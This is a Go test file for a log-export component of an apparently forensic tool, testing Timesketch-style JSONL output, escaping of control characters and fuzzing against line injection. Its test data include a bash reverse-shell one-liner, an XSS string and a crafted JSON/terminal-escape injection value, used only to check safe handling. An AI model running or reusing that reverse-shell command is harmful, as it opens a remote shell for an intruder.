package export

import (
	"bytes"
	"crypto/rand"
	"crypto/sha256"
	"encoding/hex"
	"encoding/json"
	"errors"
	"fmt"
	"io"
	"runtime"
	"strings"
	"sync"
	"testing"
	"testing/synctest"
	"time"
	"unicode"
	"unicode/utf8"

	"github.com/shardwitness/shardwitness/internal/lab/fuzz"
	"github.com/shardwitness/shardwitness/rebuild"
)

var noon = time.Date(2027, 1, 31, 12, 0, 0, 5000, time.UTC)

func written(t *testing.T, o Options, entries ...rebuild.Entry) ([]byte, *rebuild.Output) {
	var out bytes.Buffer
	w := NewWriter(&out, o)
	for _, e := range entries {
		if err := w.Add(e); err != nil {
			t.Fatal(err)
		}
	}
	output, err := w.Close()
	if err != nil {
		t.Fatal(err)
	}
	return out.Bytes(), output
}

func TestALineHasTheFieldsThatTimesketchNeeds(t *testing.T) {
	got, _ := written(t, Options{Format: JSONL}, rebuild.Entry{Host: "web-1", Life: 2, Seq: 7, Time: noon, Witnessed: noon.Add(time.Second), Data: []byte("a\xff")})
	want := `{"host":"web-1","life":2,"seq":7,"datetime":"2027-01-31T12:00:00.000005Z","timestamp_desc":"Time Sealed",` +
		`"witnessed":"2027-01-31T12:00:01.000005Z","message":"a` + "\ufffd" + `","message_base64":"Yf8="}` + "\n"
	if string(got) != want {
		t.Errorf("\ngot  %swant %s", got, want)
	}
}

// An investigator searches the lines for what an intruder typed. Only the two
// characters that JSON cannot hold as they are may stand in the way of that.
func TestPrintableTextCanBeSearchedFor(t *testing.T) {
	texts := []string{"<script>alert(1)</script>", "bash -i >& /dev/tcp/10.0.0.1/4444 0>&1", "é<ü>&"}
	for c := ' '; c <= '~'; c++ {
		if c != '"' && c != '\\' {
			texts = append(texts, string(c), strings.Repeat(string(c), 20))
		}
	}
	for _, text := range texts {
		e := rebuild.Entry{Host: "web-1", Time: noon, Data: []byte(text)}
		valid, _ := written(t, Options{Format: JSONL}, e)
		for _, line := range [][]byte{valid, AppendApart(nil, e, "why")} {
			if !bytes.Contains(line, []byte(`message":"`+text+`"`)) {
				t.Errorf("a search for %s misses %s", text, line)
			}
		}
	}
}

func FuzzNothingIsInjected(f *testing.F) {
	for c := range 256 {
		f.Add([]byte("eight by" + string([]byte{'t', 'e', byte(c)}) + "s and more"))
	}
	f.Add([]byte("\"}\n{\"message\":\"fake\x1b[2J\u009b\u202e\u2028\U000e0001</script>é😀\ufffd"))
	// An escape has six bytes, and the text is written three times and read twice.
	fuzz.Limit{PerByte: 128}.Run(f, func(t *testing.T, data []byte) {
		e := rebuild.Entry{Host: "web-1", Time: noon, Data: data}
		line, _ := written(t, Options{Format: JSONL}, e)
		shown, _ := written(t, Options{Format: Raw, Terminal: true}, e)
		apart := AppendApart(nil, e, "why")
		if bytes.ContainsFunc(shown[:len(shown)-1], func(r rune) bool { return r != '\t' && !unicode.IsGraphic(r) }) {
			t.Fatalf("%q is shown as %q", data, shown)
		}
		for _, out := range [][]byte{line, shown, apart} {
			if !utf8.Valid(out) || bytes.ContainsFunc(out[:len(out)-1], func(r rune) bool {
				return r != '\t' && unicode.In(r, unicode.Cc, unicode.Zl, unicode.Zp, unicode.Bidi_Control)
			}) {
				t.Fatalf("%q is written as %q", data, out)
			}
		}
		var got struct {
			Message *string
			Base64  []byte `json:"message_base64"`
		}
		if err := json.Unmarshal(apart, &got); err != nil || got.Message != nil {
			t.Fatalf("%s could pass for a valid entry (%v)", apart, err)
		}
		if err := json.Unmarshal(line, &got); err != nil {
			t.Fatalf("%s: %v", line, err)
		}
		if utf8.Valid(data) && (*got.Message != string(data) || got.Base64 != nil) || !utf8.Valid(data) && !bytes.Equal(got.Base64, data) {
			t.Fatalf("%q came back as %s", data, line)
		}
	})
}

func FuzzTextIsWrittenAsRuneByRune(f *testing.F) {
	for size := range 200 {
		random := make([]byte, size*size)
		rand.Read(random)
		f.Add(random)
		f.Add([]byte(strings.Repeat("\x00", size) + "\U000e0001é<plain text>\U000e0001\xf0\x9f\x98"))
	}
	// An escape has six bytes, and the text is written four times into slices that grow.
	fuzz.Limit{PerByte: 128}.Run(f, func(t *testing.T, data []byte) {
		for _, terminal := range []bool{false, true} {
			var want []byte
			for _, r := range string(data) {
				want = appendRune(want, r, terminal)
			}
			if got := appendText(nil, data, terminal); !bytes.Equal(got, want) {
				t.Fatalf("%q is written as %q", data, got)
			}
		}
	})
}

func TestBlocksAreWrittenInOrderAndHashed(t *testing.T) {
	var entries []rebuild.Entry
	var want bytes.Buffer
	for i := range 20000 {
		entries = append(entries, rebuild.Entry{Time: noon, Data: fmt.Append(nil, i, strings.Repeat("x", i%500))})
		fmt.Fprintf(&want, "%s\n", entries[i].Data)
	}
	for _, terminal := range []bool{false, true} {
		got, output := written(t, Options{Format: Raw, Terminal: terminal, Hash: true}, entries...)
		if sum := sha256.Sum256(got); !bytes.Equal(got, want.Bytes()) || output.SHA256 != hex.EncodeToString(sum[:]) || output.Bytes != uint64(len(got)) {
			t.Errorf("on a terminal %v: the output differs, or is not %+v", terminal, output)
		}
	}
}

func TestAFailedWriteStopsTheRebuild(t *testing.T) {
	r, to := io.Pipe()
	r.Close()
	w := NewWriter(to, Options{Format: Raw})
	var err error
	for i := 0; err == nil && i < 1000; i++ {
		err = w.Add(rebuild.Entry{Data: make([]byte, blockBytes)})
	}
	if _, closing := w.Close(); !errors.Is(err, io.ErrClosedPipe) || closing == nil {
		t.Errorf("Add gave %v, and Close %v", err, closing)
	}
}

// BenchmarkLine writes entries of 300 bytes. The random ones differ, or the processor would learn them.
func BenchmarkLine(b *testing.B) {
	random := make([]byte, 1000*300)
	rand.Read(random)
	for name, data := range map[string][]byte{
		"text":     bytes.Repeat([]byte(`sshd[1361]: Accepted publickey for "ubuntu" from 10.0.0.1 po`), 5),
		"cyrillic": bytes.Repeat([]byte("отказ в доступе: "), 10),
		"random":   random,
	} {
		b.Run(name, func(b *testing.B) {
			e := rebuild.Entry{Host: "web-1", Life: 1, Seq: 123456789, Time: noon, Witnessed: noon}
			var lines jsonEncoder
			var out []byte
			for at := 0; b.Loop(); at = (at + 300) % len(data) {
				e.Data = data[at:][:300]
				out = lines.appendObject(out[:0], &e, "message")
			}
		})
	}
}

// A stalledDisk takes nothing until it is closed.
type stalledDisk chan struct{}

func (d stalledDisk) Write(b []byte) (int, error) {
	<-d
	return len(b), nil
}

func liveBytes() int64 {
	runtime.GC()
	runtime.GC() // pools keep their contents through one collection
	var stats runtime.MemStats
	runtime.ReadMemStats(&stats)
	return int64(stats.HeapAlloc)
}

// A rebuild of 200 hosts has all of them proven at once, and the disk takes none of it.
// The jobs' shares are 384 MiB, and the collector's limit is 800.
func TestManyWritersHoldLittleWhileTheDiskIsStalled(t *testing.T) {
	const hosts, entries, limit = 200, 2500, 200 << 20
	data := make([]byte, 330)
	rand.Read(data)
	synctest.Test(t, func(t *testing.T) {
		before := liveBytes()
		disk := make(stalledDisk)
		options := Options{Format: JSONL, Among: hosts, Room: NewRoom()}
		var writing sync.WaitGroup
		for range hosts {
			writing.Go(func() {
				w := NewWriter(disk, options)
				for seq := range uint64(entries) {
					w.Add(rebuild.Entry{Host: "web-1", Life: 1, Seq: seq + 1, Time: noon, Witnessed: noon, Data: data})
				}
				if output, err := w.Close(); err != nil || output.Bytes < entries*uint64(len(data)) {
					t.Errorf("the output is %+v, with the error %v", output, err)
				}
			})
		}
		synctest.Wait()
		held := liveBytes() - before
		t.Logf("the writers hold %d MiB", held>>20)
		if held > limit {
			t.Errorf("that is more than %d", limit>>20)
		}
		close(disk)
		writing.Wait()
	})
}
